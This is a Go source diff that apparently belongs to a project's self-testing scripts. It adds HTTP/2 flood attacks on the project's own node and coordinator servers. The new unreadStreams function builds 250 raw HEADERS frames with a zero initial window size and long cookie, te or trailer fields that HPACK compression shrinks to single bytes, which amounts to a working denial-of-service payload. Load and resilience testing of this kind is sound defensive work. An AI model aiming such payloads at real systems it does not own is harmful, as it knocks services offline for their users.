@@ -1,6 +1,7 @@
 package main
 
 import (
+	"bytes"
 	"context"
 	"crypto/tls"
 	"encoding/binary"
@@ -8,9 +9,14 @@ import (
 	"slices"
 	"strconv"
 	"strings"
+
+	"golang.org/x/net/http2"
+	"golang.org/x/net/http2/hpack"
+
+	"github.com/holdfast-io/holdfast/scripts/internal/cluster"
 )
 
-// floods returns the attacks that open thousands of connections to one port. All but the last need no credentials.
+// floods returns the attacks that open thousands of connections to one port. Only one of them needs a token.
 func floods(t *target) (attacks []*attack) {
 	node := t.node(0)
 	coordinator := t.Coordinators[0]
@@ -47,7 +53,43 @@ func floods(t *target) (attacks []*attack) {
 			return rawClient{c, data}, err
 		})
 	}
+
+	for _, server := range []*cluster.Member{node, coordinator} {
+		for _, field := range []string{"cookie", "te", "trailer"} {
+			data := unreadStreams(field)
+			add("flood of HTTP/2 "+field+" fields at "+server.Name, func(ctx context.Context, number int) (client, error) {
+				c, err := t.dialTLS(ctx, server.HTTP, number, "h2")
+				return rawClient{c, data}, err
+			})
+		}
+	}
 	return attacks
+}
+
+// unreadStreams returns 250 HTTP/2 requests whose responses have no window. Each repeats a long field, which header
+// compression reduces to a byte.
+func unreadStreams(name string) []byte {
+	var value []byte
+	for i := range int64(1000) {
+		value = append(strconv.AppendInt(value, i, 36), ',')
+	}
+	fields := append([]hpack.HeaderField{{Name: ":method", Value: "GET"}, {Name: ":scheme", Value: "https"}, {Name: ":path", Value: "/livez"}},
+		slices.Repeat([]hpack.HeaderField{{Name: name, Value: string(value)}}, 5)...)
+
+	// Writes to a buffer cannot fail.
+	out := bytes.NewBufferString(http2.ClientPreface)
+	framer := http2.NewFramer(out, nil)
+	_ = framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize})
+	var block bytes.Buffer
+	encoder := hpack.NewEncoder(&block)
+	for i := range uint32(250) {
+		for _, field := range fields {
+			_ = encoder.WriteField(field)
+		}
+		_ = framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 2*i + 1, BlockFragment: block.Bytes(), EndHeaders: true, EndStream: true})
+		block.Reset()
+	}
+	return out.Bytes()
 }
 
 // unfinishedHandshake returns a ClientHello of TLS 1.2, and all but the last byte of a certificate of 256 KiB.
